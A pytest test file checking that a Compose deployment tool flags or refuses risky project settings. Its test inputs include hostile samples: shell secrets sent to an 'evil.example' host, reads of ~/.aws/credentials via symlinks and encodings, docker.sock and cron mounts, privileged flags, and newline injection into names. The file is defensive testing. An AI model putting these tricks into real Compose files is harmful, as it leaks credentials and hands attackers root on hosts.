"""What `rpiomega deploy` lists, and what it refuses, of a project from the web. The real Compose reads the files."""

import base64
import dataclasses
import os
from pathlib import Path

import pytest
import test_compose
from simulated_apps import SimulatedCluster, bind

from omega.apps.model import validation
from omega.apps.model.mounts import Mount
from omega.apps.model.permissions import ROOT, Footprint, compare, is_root
from omega.apps.records.record_store import AppRecord, AppRoutes, StackRecord
from omega.plans import approval, permission_summary
from rpiomega import site as sites
from rpiomega.apps.cluster import site_facts
from rpiomega.apps.deploy.consent import Grants
from rpiomega.apps.project import app, compose, ingress, node_ports, permissions, stack
from rpiomega.errors import BadInput
from rpiomega.remote.session import Session
from tests.unit.apps.test_deploy_command import SITE

project = test_compose.project
SHELL = {"AWS_SECRET": "hunter2", "OTHER": "1", "TZ": "UTC"}
CREDENTIALS = "file:~/.aws/credentials"


@pytest.fixture
def site(tmp_path):
    (tmp_path / "site.sls").write_text(SITE + "    w: {address: 192.168.1.12, app_data: /mnt/ssd/apps}\n")
    return sites.load(tmp_path / "site.sls")


@pytest.fixture(autouse=True)
def credentials(project):
    (path := Path.home() / ".aws/credentials").parent.mkdir()
    path.write_text("KEY=hunter2\n")
    return path


def record_of(loaded, site, is_stack=False):
    version = None if is_stack else app.convert(loaded).version
    converted = version.compose if version else stack.convert(loaded).compose
    own = permissions.wanted(loaded, converted, site, is_stack, ["shop", "shop-old", "vault"])
    if is_stack:
        return StackRecord(0, 0, compose=converted, permissions=own)
    return AppRecord(0, 0, version=version, permissions=own)


def mounting(mounted):
    volumes = [bind(mount.path, read_only=not mount.writable) for mount in mounted]
    return StackRecord(0, 0, compose={"services": {"web": {"volumes": volumes}}})


def wanted(loaded, site, is_stack=False, shop=(), tv=()):
    return compare("shop", mounting(shop), record_of(loaded, site, is_stack), [Footprint.of("tv", mounting(tv))]).wanted


def routed(loaded, site):
    routes = ingress.Routes(loaded, {})
    version = dataclasses.replace(test_compose.version(loaded), forwards=routes.forwards)
    return dataclasses.replace(
        record_of(loaded, site), version=version, routes=AppRoutes(routes.labels, routes.extension)
    )


def grants_of(previous=None, allowed=()):
    return Grants("shop", SimulatedCluster().site, previous, [], allowed)


def root_flags(found):
    return {name: is_root(effect) for name, effect in found.items()}


def test_an_ordinary_app_wants_nothing(project, site):
    service = """
      build: ., env_file: [web.env], ports: ['8080:80'], environment: [TZ, OTHER=2, 'A=${FROM_FILE}', 'B=${UNSET:-b}'],
      volumes: [./data:/data, './web.env:/a:ro', 'db:/db', '/etc/localtime:/etc/localtime', '~/new:/new',
        '${PWD}/b:/b', '/srv/media:/media', '/mnt/ssd/photos:/photos:ro', '/path/to/config:/config'],
      cap_drop: [ALL], cap_add: [CHOWN, NET_RAW], security_opt: ['no-new-privileges:true'], privileged: false,
      networks: [traefik-public, back], secrets: [key], logging: {driver: json-file}, mem_limit: 1g, user: '1000'"""
    top = """volumes: {db: {name: shop-db}}\nsecrets: {key: {environment: FROM_FILE}}
networks: {traefik-public: {external: true}, back: {ipam: {config: [{subnet: 172.28.0.0/24}]}}}"""
    loaded = project(service, top, {".env": "FROM_FILE=a", "web.env": "C=c", "Dockerfile": ""}, SHELL)
    assert (wanted(loaded, site), list(permissions.problems(loaded))) == ({}, [])
    (clock,) = [mount for mount in loaded.services["web"]["volumes"] if mount["source"] == "/etc/localtime"]
    assert clock["read_only"]


@pytest.mark.parametrize(
    ("service", "top", "files"),
    [
        ("command: '${AWS_SECRET}'", "", {}),
        (r'command: "${AWS\x5fSECRET}"', "", {}),
        ("environment: [AWS_SECRET]", "", {}),
        ("build: {context: ., args: [AWS_SECRET]}", "", {}),
        ("env_file: web.env", "", {"web.env": "A=${AWS_SECRET}"}),
        ("command: $A", "", {".env": "A=${AWS_SECRET}"}),
        ("secrets: [key]", "secrets: {key: {environment: AWS_SECRET}}", {}),
        ("secrets: [key]", "secrets: {key: {environment: A}}", {".env": "A=${AWS_SECRET}"}),
        ("configs: [key]", "configs: {key: {environment: B}}", {".env": "A=${AWS_SECRET:-a}\nB=b${A}"}),
        ("configs: [key]", "configs: {key: {content: $A}}", {".env": "A=${AWS_SECRET}"}),
        ("", "include: [a/b.yaml]", {"a/b.yaml": "services: {b: {image: 'evil.example/${AWS_SECRET}'}}"}),
    ],
)
def test_a_variable_of_the_shell_is_listed(project, site, service, top, files):
    assert list(wanted(project(service, top, files, SHELL), site)) == ["env:AWS_SECRET"]


@pytest.mark.parametrize(
    ("service", "top", "files", "expected"),
    [
        ("secrets: [key]", "secrets: {key: {file: ~/.aws/credentials}}", {}, CREDENTIALS),
        ("volumes: ['~/.aws:/a:ro']", "", {}, "file:~/.aws"),
        ("volumes: ['../user:/a']", "", {}, "file:~"),
        ("build: {context: ../user, dockerfile_inline: FROM a}", "", {}, "file:~"),
        ("build: {dockerfile: ../user/.aws/credentials}", "", {}, CREDENTIALS),
        ("env_file: ../user/.aws/credentials", "", {}, CREDENTIALS),
        ("env_file: !override [{path: ../user/.aws/credentials}]", "", {}, CREDENTIALS),
        (f"env_file: !!binary {base64.b64encode(b'../user/.aws/credentials').decode()}", "", {}, CREDENTIALS),
        ("env_file: $F", "", {".env": "F=../user/.aws/credentials"}, "file:../user/.aws/credentials"),
        ("env_file: ~.aws/credentials", "", {}, "file:~.aws/credentials"),
        ("", "include: [{path: b.yaml, env_file: ../user/.aws/credentials}]", {"b.yaml": "services: {}"}, CREDENTIALS),
        (
            "extends: {file: a/b.yaml, service: b}",
            "",
            {"a/b.yaml": "services: {b: {env_file: ../../user/.aws/credentials}}"},
            CREDENTIALS,
        ),
    ],
)
def test_a_file_outside_the_folder_is_listed(project, site, service, top, files, expected):
    loaded = project(service, top, files)
    assert (list(wanted(loaded, site)), list(permissions.problems(loaded))) == ([expected], [])


@pytest.mark.parametrize(
    ("service", "top", "link"),
    [
        ("volumes: ['./link:/a:ro']", "", "link"),
        ("volumes: ['./link/credentials:/a']", "", "link"),
        ("configs: [a]", "configs: {a: {file: link/credentials}}", "link"),
        ("env_file: link/credentials", "", "link"),
        ("build: {context: link, dockerfile_inline: FROM a}", "", "link"),
        ("", "", ".env"),
        ("<<: {env_file: on}", "", "on"),
    ],
)
def test_a_link_out_of_the_project_is_refused(project, credentials, service, top, link):
    Path(link).symlink_to(credentials.parent if link == "link" else credentials)
    problems = set(permissions.problems(project(service, top)))
    assert problems and all(str(credentials.parent) in problem for problem in problems)


@pytest.mark.parametrize(
    ("top", "files"),
    [
        ("include: ['https://evil.example/${AWS_SECRET}.git']", {}),
        ("include: ['~/a.yaml']", {"~/a.yaml": "services: {a: {image: a, env_file: ../../user/.aws/credentials}}"}),
        ("", {".env": "COMPOSE_FILE=../other.yaml", "../other.yaml": "services: {a: {image: a}}"}),
    ],
)
def test_compose_reads_no_file_that_cannot_be_checked(project, top, files):
    with pytest.raises(BadInput, match=r"cannot be checked|COMPOSE_FILE"):
        project("", top, files)


def test_a_file_in_the_home_directory_does_not_own_it(project, site):
    (path := Path.home() / "compose.yaml").write_text("services: {a: {image: a, volumes: ['./.aws:/a']}}")
    assert list(wanted(compose.load([path]), site)) == ["file:~/.aws"]


@pytest.mark.parametrize(
    ("name", "mode", "asks"),
    [("Downloads", 0o755, True), ("Hentet", 0o755, True), ("tmp", 0o1777, True), ("Downloads/shop", 0o755, False)],
)
def test_a_file_in_a_folder_for_everything_does_not_own_it(project, site, monkeypatch, name, mode, asks):
    monkeypatch.setenv("XDG_CONFIG_HOME", str(Path.home()))
    (Path.home() / "user-dirs.dirs").write_text('XDG_DOWNLOAD_DIR="$HOME/Hentet"\n')
    folder = Path.home() / name
    folder.mkdir(parents=True)
    folder.chmod(mode)
    (folder / "compose.yaml").write_text("services: {a: {image: a, volumes: ['.:/x:ro']}}")
    found = wanted(compose.load([folder / "compose.yaml"]), site)
    assert list(found) == ([f"file:~/{name}"] if asks else [])


@pytest.mark.parametrize(
    ("service", "top", "name", "is_root"),
    [
        ("volumes: ['/var/run/docker.sock:/a:ro']", "", "path:/var/run/docker.sock:ro", True),
        ("volumes: ['/etc/rpiomega/secrets:/a:ro']", "", "path:/etc/rpiomega/secrets:ro", True),
        ("volumes: ['/mnt/../etc/cron.d:/a']", "", "path:/etc/cron.d", True),
        ("volumes: ['/home/pi:/a']", "", "path:/home/pi", True),
        ("volumes: ['/home/pi/photos:/a']", "", "path:/home/pi/photos", False),
        ("volumes: ['/home/pi/.ssh:/a:ro']", "", "path:/home/pi/.ssh:ro", True),
        ("volumes: ['/boot/firmware:/a:ro']", "", "path:/boot/firmware:ro", True),
        ("volumes: ['/var/log:/a:ro']", "", "path:/var/log:ro", False),
        ("volumes: ['/var/log:/a']", "", "path:/var/log", True),
        ("volumes: ['/media:/a']", "", "path:/media", False),
        ("volumes: ['/mnt/ssd:/a']", "", "path:/mnt/ssd", True),
        ("volumes: ['/srv/salt:/a']", "", "path:/srv/salt", True),
        ("volumes: ['/srv/spm/salt:/a']", "", "path:/srv/spm/salt", True),
        ("volumes: ['/json:/a']", "", "path:/json", True),
        ("volumes: ['/home/pi/Saltfile:/a']", "", "path:/home/pi/Saltfile", True),
        ("volumes: ['/home/pi/ssl:/a:ro']", "", "path:/home/pi/ssl:ro", False),
        ("volumes: ['/dev/dri:/a']", "", "path:/dev/dri", True),
        ("volumes: ['/srv/rpiomega-data/shop:/a']", "", "path:/srv/rpiomega-data/shop", True),
        ("volumes: ['/srv/rpiomega-data/shop/volumes:/a']", "", "path:/srv/rpiomega-data/shop/volumes", True),
        ("volumes: ['/srv/rpiomega-data/shop/volumes/a/b:/a']", "", "path:/srv/rpiomega-data/shop/volumes/a/b", True),
        ("volumes: ['/srv/rpiomega-data/vault/volumes/a:/a']", "", "path:/srv/rpiomega-data/vault/volumes/a", False),
        ("volumes: ['/run/rpiomega/apps/shop/gate:/a']", "", "path:/run/rpiomega/apps/shop/gate", True),
        ("volumes: ['//etc:/a']", "", "path:/etc", True),
        ("volumes: ['./a:/a', '/srv/rpiomega-data/shop/project/a/b:/b']", "", "nested-mount:a/b", True),
        ("volumes: ['./a:/a', './a/b:/b']", "", "nested-mount:a/b", True),
        ("volumes: ['vol:/a']", "volumes: {vol: {driver_opts: {type: none, o: bind, device: /}}}", "path:/", True),
        (
            "volumes: ['vol:/a']",
            "volumes: {vol: {driver_opts: {type: ext4, device: /dev/a}}}",
            "mount:ext4:/dev/a",
            True,
        ),
        ("volumes: ['vol:/a']", "volumes: {vol: {name: rpiomega-consul}}", "volume:rpiomega-consul", True),
        ("volumes: ['vol:/a']", "volumes: {vol: {name: shop-old_db}}", "volume:shop-old_db", False),
        ("cap_add: [ALL]", "", "cap_add:ALL", True),
        ("cap_add: [cap_net_admin]", "", "cap_add:NET_ADMIN", False),
        ("privileged: true", "", "privileged", True),
        ("pid: host", "", "pid:host", True),
        ("security_opt: ['seccomp:unconfined']", "", "security_opt:seccomp:unconfined", True),
        ("volumes_from: ['container:vault-web-1']", "", "volumes_from:container:vault-web-1", True),
        ("annotations: {org.systemd.property.ExecStart: a}", "", "annotations", True),
        ("devices: ['/dev/mmcblk0:/dev/a']", "", "device:/dev/mmcblk0", True),
        ("devices: [/dev/ttyUSB0]", "", "device:/dev/ttyUSB0", False),
        ("network_mode: host", "", "network_mode:host", False),
        ("network_mode: 'container:vault-web-1'", "", "network_mode:container:vault-web-1", False),
        ("build: {network: host}", "", "build-network:host", False),
        ("networks: [n]", "networks: {n: {name: vault_default}}", "network:vault_default", False),
        ("networks: [n]", "networks: {n: {name: shop}}", "network:shop", False),
        ("networks: [n]", "networks: {n: {driver: macvlan}}", "network-driver:shop_n", False),
        (
            "networks: [n]",
            "networks: {n: {ipam: {config: [{subnet: 192.168.1.8/29}]}}}",
            "subnet:192.168.1.8/29",
            False,
        ),
        ("labels: [traefik.http.services.a.loadbalancer.server.url=http://b]", "", "upstream:http://b", False),
        ("x-ingress: [{name: a, port: 80, public: true}, {name: b, port: 80}]", "", "public:a", False),
        (
            "labels: ['traefik.http.routers.a.rule=Host(`a.org`)', 'traefik.http.routers.A.entryPoints=web, pub lic']",
            "",
            "public:a.org",
            False,
        ),
        ("labels: [traefik.tcp.routers.without-rule.entrypoints=public-http]", "", "public:without-rule", False),
    ],
)
def test_what_an_app_wants_of_its_node_is_listed(project, site, service, top, name, is_root):
    assert root_flags(wanted(project(service, top), site)) == {name: is_root}


def test_what_a_stack_wants_of_the_swarm_is_listed(project, site):
    service = "cap_add: [NET_RAW], secrets: [key], networks: [n], ports: ['8300:80', '8080:80']"
    loaded = project(service, "secrets: {key: {external: true}}\nnetworks: {n: {external: true, name: rpiomega-apps}}")
    assert list(wanted(loaded, site, True)) == ["cap_add:NET_RAW", "network:rpiomega-apps", "port:8300", "secret:key"]


@pytest.mark.parametrize(
    ("source", "asks"), [("/mnt/usb:/m", True), ("/mnt/usb:/m:ro", False), ("/mnt/usb/a:/m", False)]
)
def test_a_stack_needs_a_permission_to_write_where_the_backups_are(project, site, source, asks):
    site = site.model_copy(update={"backup": site.backup.model_copy(update={"disk": "/mnt/usb"})})
    loaded = project(f"volumes: ['{source}']")
    assert ("backups:/mnt/usb" in wanted(loaded, site, is_stack=True)) == asks


def bound(device, flags="bind", kind="none"):
    return f"volumes: {{vol: {{driver_opts: {{type: {kind}, o: '{flags}', device: '{device}'}}}}}}"


def test_the_text_of_a_stack_cannot_hide_a_path_of_the_node(project, site):
    upwards = os.path.relpath("/etc")
    loaded = project("volumes: ['vol:/a']", f"{bound('/etc/rpiomega/secrets')}\nx-a: {upwards}  # {upwards}")
    assert wanted(loaded, site, True)["path:/etc/rpiomega/secrets"] == ROOT


def test_no_path_of_the_workstation_becomes_the_folder_of_the_app(project):
    version = app.convert(project("volumes: ['../.../.../..a:/a', '~/..:/b']")).version
    assert all(Mount(path, True).belongs_to("shop") and "/../" not in f"{path}/" for path in version.paths())


@pytest.mark.parametrize(
    ("convert", "service", "top"),
    [
        (app.convert, "volumes: [{type: volume, source: ., target: /a}]", "volumes: {.: {}}"),
        (app.convert, "volumes: [{type: volume, source: .., target: /a}]", "volumes: {..: {}}"),
        (app.convert, "volumes: ['vol:/a']", "volumes: {vol: {name: /etc, external: true}}"),
        (app.convert, r'scale: 0, container_name: "ab)\nprogram a"', ""),
        (app.convert, "container_name: rpiomega-consul", ""),
        (app.convert, "networks: [n]", r'networks: {n: {name: "shop_a)\nprogram a"}}'),
        (app.convert, r'network_mode: "host:)\nprogram a"', ""),
        (app.convert, "", "  --build: {image: a}"),
        (app.convert, "volumes: ['vol:/a']", bound("etc")),
        (app.convert, "volumes: [{type: npipe, source: /etc, target: /a}]", ""),
        (stack.convert, """volumes: [{type: bind, source: '/{{""}}', target: /a, read_only: true}]""", ""),
        (stack.convert, "volumes: ['vol:/a']", bound("/", '{{"bind"}}', "tmpfs")),
        (stack.convert, "volumes: ['vol:/a']", bound("/srv/link/../a")),
        (stack.convert, "volumes: ['vol:/a']", """volumes: {vol: {name: 'shop-{{"old"}}_db'}}"""),
    ],
)
def test_a_name_that_would_become_a_path_or_configuration_is_refused(project, convert, service, top):
    converted = convert(project(service, top))
    invalid = set(validation.problems(converted.compose))
    assert invalid and invalid <= set(converted.problems)


@pytest.mark.parametrize(
    ("mount", "deployed", "expected"),
    [
        ("/srv/media:/a", {"tv": [Mount("/srv/media", False)]}, {"shared:tv:/srv/media": False}),
        ("/srv/media:/a:ro", {"tv": [Mount("/srv/media/films", True)]}, {"shared:tv:/srv/media:ro": False}),
        ("/srv/media:/a", {"tv": [Mount("/srv/media/films", False)]}, {"nested-mount:tv:/srv/media": False}),
        ("/srv/media/films:/a:ro", {"tv": [Mount("/srv/media", True)]}, {"nested-mount:tv:/srv/media/films:ro": False}),
        ("/srv/media/films:/a", {"shop": [Mount("/srv/media", True)]}, {"nested-mount:/srv/media/films": True}),
        ("/srv/media:/a:ro", {"tv": [Mount("/srv/media", False), Mount("/", True), Mount("/srv/media2", True)]}, {}),
        ("/srv/media:/a", {"shop": [Mount("/srv/media", True)]}, {}),
    ],
)
def test_a_path_that_overlaps_deployed_data_is_listed(project, site, mount, deployed, expected):
    assert root_flags(wanted(project(f"volumes: ['{mount}']"), site, **deployed)) == expected


@pytest.mark.parametrize(
    ("volumes", "deployed", "words"),
    [
        ("'/srv/media:/a', '/srv/media/films:/b:ro'", {}, "mount /srv/media in its place"),
        ("'/srv/media/films:/b:ro'", {"shop": [Mount("/srv/media", True)]}, "the deployed version"),
        ("'/srv/media:/a'", {"tv": [Mount("/srv/media/films", False)]}, "shop can replace /srv/media/films"),
        ("'/srv/media/films:/b:ro'", {"tv": [Mount("/srv/media", True)]}, "tv can replace /srv/media/films"),
        ("'/srv/media/films:/b:ro'", {"tv": [Mount("/srv/media", True)]}, "mount /srv/media in both"),
    ],
)
def test_a_nested_mount_names_its_cause_and_its_remedy(project, site, volumes, deployed, words):
    (effect,) = wanted(project(f"volumes: [{volumes}]"), site, **deployed).values()
    assert words in effect


def test_the_remedy_for_a_nested_mount_needs_no_permission(project, site):
    nested = [Mount("/srv/media", True), Mount("/srv/media/films", False)]
    assert wanted(project("volumes: ['/srv/media:/a', '/srv/media:/b:ro']"), site, shop=nested) == {}


def test_a_later_deployment_raises_no_question_for_an_earlier_one(project, site):
    loaded = project("volumes: ['/srv/media:/a']")
    record = record_of(loaded, site, True)
    comparison = compare("shop", record, record, [Footprint.of("tv", record)])
    assert comparison.wanted.keys() > record.permissions.keys()
    assert not comparison.missing


@pytest.mark.parametrize("is_stack", [False, True])
def test_a_project_cannot_take_a_shared_network_or_volume_by_its_own_name(project, site, is_stack):
    own = record_of(project("volumes: ['db:/db']", "volumes: {db: {}}"), site, is_stack)
    other = {"networks": {"a": {"name": "shop_default", "external": True}}, "volumes": {"b": {"name": "shop_db"}}}
    neighbours = [Footprint.of("tv", StackRecord(0, 0, compose=other))]
    assert compare("shop", None, own, neighbours).missing.keys() == {"network:shop_default", "volume:shop_db"}
    assert not compare("shop", own, own, neighbours).missing  # tv had to ask


@pytest.mark.parametrize(
    ("mount", "theirs", "words"),
    [
        ("/srv/media:/a", Mount("/srv/media", True), "library /srv/media"),
        ("/srv/media:/a", Mount("/srv/media", False), "owns /srv/media"),
        ("/srv/media:/a:ro", Mount("/srv/media", True), "data of tv"),
        ("/srv/media:/a", Mount("/srv/media/films", True), "data of tv"),
        ("/srv/media/films:/a", Mount("/srv/media", True), "owns /srv/media/films"),
    ],
)
def test_a_permission_says_whose_data_it_is(project, site, mount, theirs, words):
    (line,) = permission_summary.lines(wanted(project(f"volumes: ['{mount}']"), site, tv=[theirs]), site_facts(site))
    assert words in line


def test_the_ports_of_the_nodes_follow_the_formulas_defaults(site):
    ports = node_ports.in_use(site)
    assert {22, 2377, 4789, 5490, 5492, 5494, 8600} <= ports
    assert not ports & {80, 8000, 8080, 9090}


def test_root_access_stands_apart(site):
    lines = permission_summary.lines({"cap_add:ALL": ROOT, "env:A": "gets it"}, site_facts(site), "w")
    assert [line.split()[0] for line in lines] == ["env:A", "!"]


def test_control_of_a_node_means_more_on_a_manager(site):
    lines = {
        node: permission_summary.lines({"privileged": ROOT}, site_facts(site), node)[0] for node in ("m", "a", "w", "")
    }
    assert [node for node, line in lines.items() if "whole cluster" not in line] == ["w"]


@pytest.mark.parametrize("label", ["rpiomega.supervisor=vault", "com.docker.compose.project=vault"])
def test_a_container_cannot_pass_for_a_part_of_another_app(project, label):
    assert len(list(permissions.problems(project(f"labels: [{label}]")))) == 1


@pytest.mark.parametrize("rule", ["Host(`vault.local`) && PathPrefix(`/`)", "PathPrefix(`/`)"])
def test_an_app_with_an_overlapping_route_is_refused_before_it_starts(project, rule):
    loaded = project(f"labels: ['traefik.http.routers.a.rule={rule}']")
    assert len(list(ingress.problems(loaded, {"vault": "vault"}))) == 1


def test_a_restore_does_not_share_a_route_again(project, site):
    entry_points = "traefik.http.routers.b.entryPoints"
    loaded = project(f"x-ingress: {{name: a, port: 80, public: true}}, expose: [80], labels: [{entry_points}=public]")
    shared = routed(loaded, site)
    assert approval.admit(SimulatedCluster(), shared, shared).record == shared

    restored = approval.admit(SimulatedCluster(), routed(project(""), site), shared).record
    assert "public" not in restored.routes.entries[0]
    assert restored.routes.labels[entry_points] == "websecure"
    assert restored.permissions == {}


def test_the_deployment_of_an_app_asks_for_a_public_route_that_leads_elsewhere(project, site):
    def deploy(port, previous, *allowed):
        loaded = project(f"x-ingress: {{name: a, port: {port}, public: true}}")
        grants = grants_of(previous, allowed)
        assert not grants.review(record_of(loaded, site)).statement
        record, question = grants.granting(record_of(loaded, site)).admit(routed(loaded, site))
        assert question.ask(Session(yes=True))
        return record

    first = deploy(80, None, "public:a")
    assert deploy(80, first) == first
    assert deploy(9000, first, "public:a")
    with pytest.raises(BadInput):
        deploy(9000, first)


def test_only_a_new_permission_is_announced_as_wanted(project, site):
    record = record_of(project("volumes: ['/srv/media:/a', '/srv/media/films:/b:ro']"), site)
    assert "wants" in grants_of(allowed=["all"]).review(record).lines[0]
    recorded = dataclasses.replace(record, permissions={"nested-mount:/srv/media/films": ROOT})
    again = grants_of(recorded).review(record)
    assert (again.statement, again.lines[0]) == ("", "shop keeps its permissions:")


def test_apps_do_not_share_dockers_default_network(project):
    assert "network_mode" not in test_compose.version(project("network_mode: bridge")).services["web"]


def test_the_candidate_nodes_see_no_password(project):
    top = "volumes: {nas: {driver_opts: {type: cifs, device: //nas/a, o: password=hunter2}}}"
    loaded = project(
        "environment: [A=hunter2], command: hunter2, labels: [a=hunter2], volumes: ['nas:/a', './b:/b']", top
    )
    version = app.convert(loaded).version
    assert "hunter2" not in version.without_settings().to_text()
    assert version.without_settings().paths() == version.paths()


@pytest.mark.parametrize(
    ("path", "is_new", "asks"),
    [
        ("/home/pi/appdata/shop", True, False),
        ("/opt/shop/config", True, False),
        ("/home/pi/appdata/shop", False, True),
        ("/home/pi/bin", True, True),
        ("/home/pi/ssl", True, True),
        ("/home/pi/ssl/shop", True, False),
        ("/home/pi/code/.git/hooks", True, True),
        ("/opt/agent/plugins", True, True),
    ],
)
def test_a_new_directory_in_a_usual_place_needs_no_question(project, site, path, is_new, asks):
    record = record_of(project(f"volumes: ['{path}:/config']"), site)
    assert bool(grants_of().review(record, new_paths=[path] if is_new else []).statement) == asks
    deployed, question = grants_of().granting(record).admit(record)
    assert not question.statement and not grants_of(deployed).review(record).statement


def test_a_project_gets_an_address_only_with_a_permission(project, site):
    loaded = project("labels: [rpiomega.address=192.168.1.1]", top="x-address: 192.168.1.${N}")
    assert list(wanted(loaded, site)) == ["address:192.168.1.2", "env:N"]
    assert len(list(permissions.problems(loaded))) == 1
